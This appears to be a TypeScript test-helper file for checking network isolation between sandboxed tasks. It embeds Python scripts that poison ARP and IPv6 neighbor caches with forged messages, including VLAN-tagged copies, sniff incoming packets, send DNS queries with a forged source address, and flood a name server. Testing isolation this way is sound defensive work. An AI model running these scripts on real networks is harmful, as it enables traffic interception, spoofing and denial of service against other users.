/**
 * Simulates attacks by a task that can send raw packets (the NET_RAW capability). The task spoofs
 * its neighbours' addresses, sends queries with a forged source address, and tries to sniff other
 * tasks' traffic. Python programs send the packets.
 */
import type { ChildProcess } from 'node:child_process'
import { startIn } from './namespaces.ts'

const COMMON = `
import json, select, socket, struct, sys, time
options = json.loads(sys.argv[1])
def mac(text):
    return bytes.fromhex(text.replace(':', ''))
def checksum(data):
    data += bytes(len(data) % 2)
    total = sum(struct.unpack('!%dH' % (len(data) // 2), data))
    while total > 0xffff:
        total = (total & 0xffff) + (total >> 16)
    return ~total & 0xffff
def packet_socket(link):
    opened = socket.socket(socket.AF_PACKET, socket.SOCK_RAW, socket.htons(3))
    opened.bind((link, 0))
    return opened
`

/**
 * A Python program that claims the IP addresses of another task, the victim. It sends forged ARP
 * and neighbor discovery messages to all neighbors until it is killed.
 *
 * Let it run for more than a second. The kernel does not overwrite a neighbor entry for one second
 * after the entry was confirmed.
 */
const LIE = `${COMMON}
BROADCAST = b'\\xff' * 6
opened = packet_socket(options['link'])
own = opened.getsockname()[4]
ip4, ip6 = [socket.inet_pton(family, address) for family, address in
    zip((socket.AF_INET, socket.AF_INET6), options['victim'])]
def arp(own, to, to_ip, operation):
    return struct.pack('!HHBBH', 1, 0x0800, 6, 4, operation) + own + ip4 + to + to_ip
def icmp6(source, to, kind, body):
    text = struct.pack('!BBH', kind, 0, 0) + body
    pseudo = source + to + struct.pack('!II', len(text), 58)
    text = text[:2] + struct.pack('!H', checksum(pseudo + text)) + text[4:]
    return struct.pack('!IHBB', 6 << 28, len(text), 58, 255) + source + to + text
def lies(own, neighbour):
    to, to_ip4, to_ip6 = neighbour
    for operation in (1, 2):
        yield to, 0x0806, arp(own, to, to_ip4, operation)
        yield BROADCAST, 0x0806, arp(own, BROADCAST, to_ip4, operation)
    advert = struct.pack('!I', 0x60000000) + ip6 + b'\\x02\\x01' + own
    yield to, 0x86dd, icmp6(ip6, to_ip6, 136, advert)
    everybody = socket.inet_pton(socket.AF_INET6, 'ff02::1')
    yield bytes.fromhex('333300000001'), 0x86dd, icmp6(ip6, everybody, 136, advert)
    yield to, 0x86dd, icmp6(ip6, to_ip6, 135, bytes(4) + to_ip6 + b'\\x01\\x01' + own)
neighbours = [(mac(n['mac']), socket.inet_pton(socket.AF_INET, n['addresses'][0]),
    socket.inet_pton(socket.AF_INET6, n['addresses'][1])) for n in options['neighbours']]
begin, said = time.monotonic(), False
while True:
    for neighbour in neighbours:
        for to, kind, body in lies(own, neighbour):
            opened.send(to + own + struct.pack('!H', kind) + body)
            # The same behind a tag that whoever gets it takes off.
            opened.send(to + own + struct.pack('!HHH', 0x8100, 0, kind) + body)
    if not said and time.monotonic() > begin + 2:
        print('ready', flush=True)
        said = True
    time.sleep(0.05)
`

/**
 * Python program that prints the destination address of each incoming packet. It skips multicast
 * addresses, because kernels periodically announce their multicast groups.
 */
const WATCH = `${COMMON}
sockets = [packet_socket(link) for link in options['links']]
print('ready', flush=True)
while True:
    for opened in select.select(sockets, [], [])[0]:
        frame, place = opened.recvfrom(2048)
        if place[2] == socket.PACKET_OUTGOING:
            continue
        if place[1] == 0x0800 and frame[30] < 224:
            print(socket.inet_ntop(socket.AF_INET, frame[30:34]), flush=True)
        elif place[1] == 0x86dd and frame[20] != 58 and frame[38] != 255:
            print(socket.inet_ntop(socket.AF_INET6, frame[38:54]), flush=True)
`

/**
 * Python program that queries a name server for an IPv4 address. The test chooses the query's
 * source address, which may be forged.
 */
const ASK = `${COMMON}
question = bytes.fromhex('0015010000010000000000000377656200' + '00010001')
source, to = socket.inet_aton(options['source']), socket.inet_aton(options['to'])
raw = socket.socket(socket.AF_INET, socket.SOCK_RAW, socket.IPPROTO_RAW)
for port in range(5353, 5353 + options['times']):
    udp = struct.pack('!HHHH', port, 53, 8 + len(question), 0) + question
    header = struct.pack('!BBHHHBBH', 0x45, 0, 20 + len(udp), 0, 0, 64, 17, 0) + source + to
    raw.sendto(header + udp, (options['to'], 0))
print('ready', flush=True)
`

/** Python program that sends as many queries as possible until it is killed. */
const FLOOD = `${COMMON}
question = bytes.fromhex('0015010000010000000000000377656200' + '00010001')
asking = socket.socket(socket.AF_INET, socket.SOCK_DGRAM)
asking.connect((options['to'], 53))
print('ready', flush=True)
while True:
    try:
        asking.send(question)
    except OSError:
        pass
`

export type Neighbour = { readonly mac: string; readonly addresses: readonly string[] }

/**
 * Makes the task in `namespace` poison the ARP and IPv6 neighbor caches of other tasks. The forged
 * messages map the victim's IP addresses to this task.
 */
export async function lieToNeighbours(
  namespace: string,
  options: {
    readonly link: string
    readonly victim: readonly string[]
    readonly neighbours: readonly Neighbour[]
  },
): Promise<void> {
  await start(namespace, LIE, options)
}

/**
 * Watches a task's network interfaces. Returns a list that collects the destination address of each
 * incoming packet.
 */
export async function watchArrivals(
  namespace: string,
  links: readonly string[],
): Promise<readonly string[]> {
  const child = await start(namespace, WATCH, { links })
  const seen: string[] = []
  child.stdout?.on('data', (bytes: Buffer) => seen.push(...(String(bytes).match(/\S+/g) ?? [])))
  return seen
}

export async function askFrom(
  namespace: string,
  source: string,
  to: string,
  times = 1,
): Promise<void> {
  await start(namespace, ASK, { source, to, times })
}

export async function floodWithQuestions(namespace: string, to: string): Promise<void> {
  await start(namespace, FLOOD, { to })
}

function start(namespace: string, script: string, options: object): Promise<ChildProcess> {
  return startIn(namespace, 'python3', '-c', script, JSON.stringify(options))
}
